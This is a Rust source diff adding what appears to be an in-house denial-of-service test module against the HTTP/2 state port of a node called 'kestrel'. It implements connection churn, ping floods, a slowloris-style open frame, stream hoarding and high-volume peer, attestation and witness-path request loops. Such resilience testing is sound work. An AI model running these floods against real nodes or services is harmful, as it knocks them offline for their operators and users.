@@ -1,0 +1,102 @@
+//! What one connection to the state port can try.
+
+use std::{future::pending, time::Duration};
+
+use anyhow::{Context, Result};
+use bytes::Bytes;
+use futures::future::try_join_all;
+use h2::client::SendRequest;
+use kestrel_sync::wire::{Purpose, Request, Target};
+use kestrel_trie::{Fragment, Key, NodeId};
+use tokio::{
+    io::{AsyncReadExt, AsyncWriteExt, copy, sink},
+    net::TcpStream,
+    time::sleep,
+};
+
+use super::{Kind, Victim};
+
+/// With empty settings.
+const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x04\0\0\0\0\0";
+const PING: &[u8] = b"\0\0\x08\x06\0\0\0\0\0pingping";
+const MAX_FRAME_SETTING: [u8; 2] = [0, 5];
+const CALLS_AT_ONCE: usize = 100;
+
+pub(super) async fn attack(kind: Kind, victim: &Victim, mut stream: TcpStream) -> Result<()> {
+    match kind {
+        Kind::Churn => Ok(stream.write_all(PREFACE).await?),
+        Kind::Frames => leave_a_frame_open(stream).await,
+        Kind::Pings => {
+            stream.write_all(PREFACE).await?;
+            let ((mut pongs, mut out), pings, mut nowhere) =
+                (stream.split(), PING.repeat(999), sink());
+            let flood = async {
+                loop {
+                    out.write_all(&pings).await?;
+                }
+            };
+            tokio::select! { ended = flood => ended, ended = copy(&mut pongs, &mut nowhere) => Ok(ended.map(drop)?) }
+        }
+        _ => {
+            let (sender, connection) = h2::client::handshake(stream).await?;
+            let callers = (0..CALLS_AT_ONCE).map(|_| keep_calling(kind, victim, sender.clone()));
+            tokio::select! {
+                ended = connection => Ok(ended?),
+                ended = try_join_all(callers) => ended.map(drop),
+            }
+        }
+    }
+}
+
+async fn leave_a_frame_open(mut stream: TcpStream) -> Result<()> {
+    stream.write_all(PREFACE).await?;
+    let mut head = [0; 9];
+    stream.read_exact(&mut head).await?;
+    let mut settings = vec![0; usize::from(head[2])];
+    stream.read_exact(&mut settings).await?;
+    let setting = settings.chunks(6).find_map(|it| it.strip_prefix(&MAX_FRAME_SETTING));
+    let length = u32::from_be_bytes(setting.context("no limit on frames")?.try_into()?);
+    stream.write_all(&[&length.to_be_bytes()[1..], &[0xee, 0, 0, 0, 0, 0]].concat()).await?;
+    stream.write_all(&vec![1; length as usize - 100]).await?;
+    loop {
+        sleep(Duration::from_secs(10)).await;
+        stream.write_all(&[1]).await?;
+    }
+}
+
+async fn keep_calling(kind: Kind, victim: &Victim, sender: SendRequest<Bytes>) -> Result<()> {
+    loop {
+        let (service, body) = call_for(kind, victim).await?;
+        let head = http::Request::post(format!("http://kestrel/{service}"))
+            .header("kestrel-version", "1")
+            .header("kestrel-network", victim.genesis.chain_id().to_string())
+            .header("kestrel-instance", rand::random::<u64>())
+            .header("kestrel-lane", "urgent");
+        let (reply, mut out) = sender.clone().ready().await?.send_request(head.body(())?, false)?;
+        out.send_data(body, true)?;
+        let mut reply = reply.await?.into_body();
+        if matches!(kind, Kind::Hoard) {
+            pending::<()>().await;
+        }
+        while let Some(piece) = reply.data().await {
+            reply.flow_control().release_capacity(piece?.len())?;
+        }
+    }
+}
+
+async fn call_for(kind: Kind, victim: &Victim) -> Result<(&'static str, Bytes)> {
+    let head = |want: &[u8]| ("head", [&[0; 16], want].concat().into());
+    Ok(match kind {
+        Kind::Greetings => ("peers", format!("127.2.0.1:{}", rand::random::<u16>()).into()),
+        Kind::Attestations => head(&[3; 33]),
+        Kind::Witnesses => {
+            let status = victim.first_status.get_or_try_init(|| victim.api.status()).await?;
+            let (height, root) = status.height.zip(status.state_root).context("no block yet")?;
+            let mut keys: Vec<_> = (0..500).map(|_| Key(rand::random())).collect();
+            keys.sort();
+            let holes = Fragment::stub(NodeId::root(root)).holes(&keys);
+            ("state", Request::paths(Purpose::Witness, Target { height, root }, &holes).encode())
+        }
+        _ => head(&[2]),
+    })
+}
